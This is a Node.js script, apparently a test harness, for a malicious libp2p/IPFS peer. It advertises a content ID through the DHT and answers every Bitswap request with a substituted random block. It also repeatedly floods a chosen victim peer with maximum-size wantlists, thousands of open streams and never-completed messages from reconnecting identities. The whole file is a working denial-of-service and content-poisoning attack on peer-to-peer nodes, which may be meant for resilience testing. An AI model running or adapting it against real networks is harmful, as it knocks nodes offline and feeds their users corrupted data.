// A peer that means harm. It tells the DHT that it has something, and answers all who ask for that with damaged blocks. At
// the same time it floods one peer, its victim, over several connections.
//
//   node hostile.js VICTIM OTHER_PEER DAMAGED WANTED
//
// VICTIM and OTHER_PEER are addresses, DAMAGED and WANTED are CIDs. The victim has WANTED. This program prints a line when
// it has begun, and each second what it has done until then. It ends with its standard input.

import { randomBytes } from 'node:crypto'
import { setTimeout as sleep } from 'node:timers/promises'
import { bootstrap } from '@libp2p/bootstrap'
import { identify } from '@libp2p/identify'
import { kadDHT, passthroughMapper } from '@libp2p/kad-dht'
import { noise } from '@libp2p/noise'
import { ping } from '@libp2p/ping'
import { tcp } from '@libp2p/tcp'
import { yamux } from '@libp2p/yamux'
import { multiaddr } from '@multiformats/multiaddr'
import { createLibp2p } from 'libp2p'
import { CID } from 'multiformats/cid'

const BITSWAP = '/ipfs/bitswap/1.2.0'
const MIB = 1024 * 1024
// Peers with one connection each.
const CROWD = 8
const MANY_STREAMS = 2000
const LIMITS = { maxInboundStreams: MANY_STREAMS, maxOutboundStreams: MANY_STREAMS }

const [victim, other, damaged, wanted] = process.argv.slice(2)
const victimId = victim.split('/p2p/')[1]
// `questions`: how often the victim has asked for a block and got a damaged one.
const done = { connections: 0, questions: 0, wantlists: 0, streams: 0, refusals: 0 }

// Messages of Bitswap, which are protocol buffers with their length before them.

function varint (number) {
  const bytes = []
  for (; number > 127; number = Math.floor(number / 128)) bytes.push(number % 128 + 128)
  return Buffer.from([...bytes, number])
}

const bytes = (field, content) => Buffer.concat([varint(field * 8 + 2), varint(content.length), content])
const number = (field, value) => Buffer.concat([varint(field * 8), varint(value)])
const framed = (message) => Buffer.concat([varint(message.length), message])

/** Asks for a block, or whether it is there. */
function want (cid, onlyWhether) {
  return bytes(1, Buffer.concat([bytes(1, cid), number(2, 1), number(4, onlyWhether ? 1 : 0), number(5, 1)]))
}

// The first bytes of all CIDs of raw blocks. The hash follows.
const RAW = Buffer.from([1, 0x55, 0x12, 0x20])
const ONE_WANT = want(Buffer.concat([RAW, Buffer.alloc(32)]), false)
const MOST_WANTS = Math.floor((4 * MIB - 100) / ONE_WANT.length)

/** As long as a message may be, and each time about other blocks that nobody has. */
function hugeWantlist () {
  const wants = Buffer.alloc(MOST_WANTS * ONE_WANT.length, ONE_WANT)
  const hashes = randomBytes(MOST_WANTS * 32)
  const place = ONE_WANT.indexOf(RAW) + RAW.length
  for (let one = 0; one < MOST_WANTS; one++) {
    hashes.copy(wants, one * ONE_WANT.length + place, one * 32, one * 32 + 32)
  }
  return framed(bytes(1, wants))
}

/** Says that the block is here, and sends another one. */
function damagedAnswer () {
  const have = bytes(4, Buffer.concat([bytes(1, CID.parse(damaged).bytes), number(2, 0)]))
  const block = bytes(3, Buffer.concat([bytes(1, RAW), bytes(2, randomBytes(100_000))]))
  return framed(Buffer.concat([have, block]))
}

async function peer (inTheDht) {
  const node = await createLibp2p({
    addresses: { listen: inTheDht ? ['/ip4/127.0.0.1/tcp/0'] : [] },
    transports: [tcp()],
    connectionEncrypters: [noise()],
    streamMuxers: [yamux({ maxOutboundStreams: MANY_STREAMS })],
    ...(inTheDht && { peerDiscovery: [bootstrap({ list: [other] })] }),
    services: {
      identify: identify(),
      ...(inTheDht && {
        ping: ping(),
        dht: kadDHT({ protocol: '/ipfs/lan/kad/1.0.0', clientMode: false, peerInfoMapper: passthroughMapper })
      })
    }
  })
  return node
}

async function send (connection, message) {
  const stream = await connection.newStream(BITSWAP, { signal: AbortSignal.timeout(10_000) })
  if (!stream.send(message)) await stream.onDrain({ signal: AbortSignal.timeout(10_000) })
  return stream
}

/** Answers everybody with damaged blocks. */
async function liar () {
  const node = await peer(true)
  await node.handle(BITSWAP, async (stream, connection) => {
    try {
      const answer = await send(connection, damagedAnswer())
      if (connection.remotePeer.toString() === victimId) done.questions++
      await answer.close()
    } catch {}
  }, LIMITS)
  await node.contentRouting.provide(CID.parse(damaged), { signal: AbortSignal.timeout(60_000) })
}

/** Each connection does one thing again and again. When it is cut, somebody else comes, because the victim knows this peer now. */
async function flood (attack) {
  for (;;) {
    const node = await peer(false)
    try {
      // It takes nothing of what it asked for.
      await node.handle(BITSWAP, (stream) => { stream.pause() }, LIMITS)
      const connection = await node.dial(multiaddr(victim), { signal: AbortSignal.timeout(10_000) })
      done.connections++
      while (connection.status === 'open') await attack(connection)
    } catch {
      done.refusals++
    }
    await node.stop().catch(() => {})
    await sleep(250)
  }
}

/** Opens many streams at once, and leaves them open. Each counts by itself, because the victim may refuse some of them. */
async function openMany (connection, message) {
  await Promise.all(Array.from({ length: 50 }, () => send(connection, message).then(() => { done.streams++ })))
}

const attacks = [
  async (connection) => {
    const stream = await send(connection, hugeWantlist())
    // Closing can fail, because the victim ends the connection as soon as it has read the message.
    done.wantlists++
    await stream.close()
  },
  // The same block in as many messages as it takes.
  (connection) => openMany(connection, framed(bytes(1, want(CID.parse(wanted).bytes, false)))),
  // Messages that never come to their end.
  (connection) => openMany(connection, Buffer.concat([varint(4 * MIB - 1), randomBytes(60_000)]))
]

process.on('unhandledRejection', () => { done.refusals++ })
process.stdin.on('end', () => process.exit(0)).resume()
await liar()
for (let one = 0; one < CROWD; one++) flood(attacks[one % attacks.length])
console.log('begun')
setInterval(() => console.log(JSON.stringify(done)), 1000)
